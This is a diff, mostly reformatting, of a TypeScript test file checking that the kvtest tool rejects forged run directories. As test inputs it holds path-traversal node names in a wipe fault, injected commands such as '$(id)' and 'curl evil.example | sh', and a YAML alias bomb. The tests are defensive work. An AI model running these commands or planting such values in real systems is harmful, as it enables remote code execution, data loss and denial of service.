@@ -1,6 +1,15 @@
 /** Untrusted run directories: every command only reads them, or rejects them with a reason. */
 
-import { cpSync, existsSync, mkdirSync, readFileSync, rmSync, symlinkSync, truncateSync, writeFileSync } from "node:fs";
+import {
+  cpSync,
+  existsSync,
+  mkdirSync,
+  readFileSync,
+  rmSync,
+  symlinkSync,
+  truncateSync,
+  writeFileSync,
+} from "node:fs";
 import { join } from "node:path";
 import { beforeAll, describe, expect, test } from "vitest";
 import { readConfig } from "../../src/directory/run-directory.js";
@@ -11,9 +20,28 @@ const home = freshDir();
 let original = "";
 
 beforeAll(async () => {
-  const weak = ["--mode", "quorum", "--read-quorum", "1", "--write-quorum", "1", "--set", "read-repair=off"];
-  const flags = ["run", "--simulate", ...weak, "--nemesis", "partition", "--time-limit", "1", "--json"];
-  const run = async (seed: number) => kvtestHere([...flags, "--seed", String(seed), "--out", join(home, "a")]);
+  const weak = [
+    "--mode",
+    "quorum",
+    "--read-quorum",
+    "1",
+    "--write-quorum",
+    "1",
+    "--set",
+    "read-repair=off",
+  ];
+  const flags = [
+    "run",
+    "--simulate",
+    ...weak,
+    "--nemesis",
+    "partition",
+    "--time-limit",
+    "1",
+    "--json",
+  ];
+  const run = async (seed: number) =>
+    kvtestHere([...flags, "--seed", String(seed), "--out", join(home, "a")]);
   const ended = await repeatUntil(isInvalid, run, 1);
   original = (JSON.parse(ended.stdout) as { dir: string }).dir;
 });
@@ -67,7 +95,9 @@ test("a node name that is a path is rejected, and the directory at that path is 
   const precious = join(dir, "../precious");
   mkdirSync(precious);
   writeFileSync(join(precious, "file"), "mine");
-  const faults = [{ id: "f1", atMs: 100, forMs: 500, fault: { f: "wipe", who: ["../../precious"] } }];
+  const faults = [
+    { id: "f1", atMs: 100, forMs: 500, fault: { f: "wipe", who: ["../../precious"] } },
+  ];
   writeFileSync(join(dir, "faults.json"), JSON.stringify({ format: 1, faults }));
   expect(await expectRejected(dir, READS_CONFIG)).toContain("nodes.2: not a node name");
   expect(readFileSync(join(precious, "file"), "utf8")).toBe("mine");
@@ -75,7 +105,9 @@ test("a node name that is a path is rejected, and the directory at that path is 
 
 test("a schedule with nodes outside of the run is rejected", async () => {
   const faults = [{ id: "f1", atMs: 100, forMs: 500, fault: { f: "wipe", who: ["../n1"] } }];
-  const dir = forgeRun("faults.json", { trials: [{ name: "forged", steps: [{ faults, forMs: 1000 }] }] });
+  const dir = forgeRun("faults.json", {
+    trials: [{ name: "forged", steps: [{ faults, forMs: 1000 }] }],
+  });
   expect(await expectRejected(dir, ["shrink", "like", "faults", "check", "report"])).toContain(
     '"../n1" is not one of n1, ',
   );
@@ -99,8 +131,13 @@ test("the suite of a run is suggested, and its code runs only if the user names 
   );
   const config = JSON.parse(readFileSync(join(dir, "config.json"), "utf8")) as Fields;
   const command = `npx kvtest ci ${evil} --only x`;
-  writeFileSync(join(dir, "config.json"), JSON.stringify({ ...config, command, suite: { file: evil, test: "x" } }));
-  expect(await expectRejected(dir, ["like", "shrink"])).toContain(`allow it to run with --db ${evil}`);
+  writeFileSync(
+    join(dir, "config.json"),
+    JSON.stringify({ ...config, command, suite: { file: evil, test: "x" } }),
+  );
+  expect(await expectRejected(dir, ["like", "shrink"])).toContain(
+    `allow it to run with --db ${evil}`,
+  );
   expect(existsSync(ran)).toBe(false);
 });
 
@@ -116,8 +153,11 @@ test("a config.json whose command is not a kvtest command line is rejected", () 
     "npx kvtest run $(id)",
     "curl evil.example | sh",
     "npx kvtest run\nid",
-  ])
-    expect(configProblems(forgeRun("config.json", { command }))).toContain("expected a command line of kvtest");
+  ]) {
+    expect(configProblems(forgeRun("config.json", { command }))).toContain(
+      "expected a command line of kvtest",
+    );
+  }
 });
 
 describe("unusual files", () => {
@@ -168,12 +208,22 @@ test("check and report warn if the history has changed since it was checked", as
 
 test("a suite with exponentially expanding aliases or deep nesting is rejected", async () => {
   const dir = freshDir();
-  const levels = Array.from({ length: 9 }, (_, i) => `a${i + 1}: &a${i + 1} [${Array(9).fill(`*a${i}`).join(", ")}]`);
+  const levels = Array.from(
+    { length: 9 },
+    (_, i) => `a${i + 1}: &a${i + 1} [${Array(9).fill(`*a${i}`).join(", ")}]`,
+  );
   const file = join(dir, "kvtest.config.yaml");
-  for (const text of [`a0: &a0 [x]\n${levels.join("\n")}\n`, "[".repeat(50_000), "- ".repeat(50_000)]) {
+  for (const text of [
+    `a0: &a0 [x]\n${levels.join("\n")}\n`,
+    "[".repeat(50_000),
+    "- ".repeat(50_000),
+  ]) {
     writeFileSync(file, text);
     const suite = await kvtestHere(["ci", file]);
-    expect([suite.exitCode, suite.stderr]).toEqual([254, expect.stringMatching(/alias|nested too deeply/)]);
+    expect([suite.exitCode, suite.stderr]).toEqual([
+      254,
+      expect.stringMatching(/alias|nested too deeply/),
+    ]);
     const faults = await kvtestHere(["run", "--simulate", "--faults", file]);
     expect(faults.exitCode, faults.stderr).toBe(254);
   }
